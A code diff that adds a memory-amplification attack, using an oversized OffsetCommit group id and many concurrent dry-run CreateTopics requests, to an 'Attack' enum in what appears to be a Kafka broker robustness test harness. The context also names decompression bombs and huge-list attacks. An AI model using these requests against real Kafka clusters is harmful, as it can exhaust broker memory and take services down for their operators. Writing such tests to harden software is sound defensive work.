@@ -46,6 +46,9 @@ import org.apache.kafka.common.message.ListOffsetsRequestData.ListOffsetsTopic;
 import org.apache.kafka.common.message.ListTransactionsRequestData;
 import org.apache.kafka.common.message.MetadataRequestData;
 import org.apache.kafka.common.message.MetadataRequestData.MetadataRequestTopic;
+import org.apache.kafka.common.message.OffsetCommitRequestData;
+import org.apache.kafka.common.message.OffsetCommitRequestData.OffsetCommitRequestPartition;
+import org.apache.kafka.common.message.OffsetCommitRequestData.OffsetCommitRequestTopic;
 import org.apache.kafka.common.message.OffsetFetchRequestData;
 import org.apache.kafka.common.message.OffsetFetchRequestData.OffsetFetchRequestGroup;
 import org.apache.kafka.common.message.OffsetFetchRequestData.OffsetFetchRequestTopics;
@@ -69,6 +72,8 @@ public enum Attack {
     HUGE_LISTS(Attack::hugeLists),
     /** Lists that repeat a name with a large answer. */
     REPEATED_NAMES(Attack::repeatedNames),
+    /** Small requests that take far more memory than their size: a long group id in each key, and dry runs. */
+    AMPLIFIED_REQUESTS(Attack::amplifiedRequests),
     /** Small batches that decompress to the maximum size, in every codec, and concurrent searches by time in them. */
     DECOMPRESSION_BOMBS(Attack::decompressionBombs),
     /** Batches with the id of another producer, and with a payload that its codec cannot read. */
@@ -196,6 +201,26 @@ public enum Attack {
                 .setResources(Collections.nCopies(30_000, topic));
         attacker.request(target.kafka(), 1, metadata(target.topic(), 30_000));
         attacker.request(target.kafka(), CONCURRENCY, KafkaFrames.request(configs, 4));
+    }
+
+    private static void amplifiedRequests(Target target, Attacker attacker, Random random) throws IOException {
+        var partition = new OffsetCommitRequestPartition().setPartitionIndex(target.partition());
+        var topic = new OffsetCommitRequestTopic()
+                .setName(target.topic())
+                .setPartitions(Collections.nCopies(20_000, partition));
+        var commit =
+                new OffsetCommitRequestData().setGroupId("g".repeat(32_000)).setTopics(List.of(topic));
+        attacker.request(target.kafka(), 1, KafkaFrames.request(commit, 8));
+
+        var dryRun = new CreateTopicsRequestData().setValidateOnly(true);
+        for (int i = 0; i < 100; i++) {
+            dryRun.topics()
+                    .add(new CreatableTopic()
+                            .setName("dry-run-" + i)
+                            .setNumPartitions(500)
+                            .setReplicationFactor((short) 1));
+        }
+        attacker.request(target.kafka(), 2 * CONCURRENCY, KafkaFrames.request(dryRun, 5));
     }
 
     private static byte[] metadata(String topic, int times) {
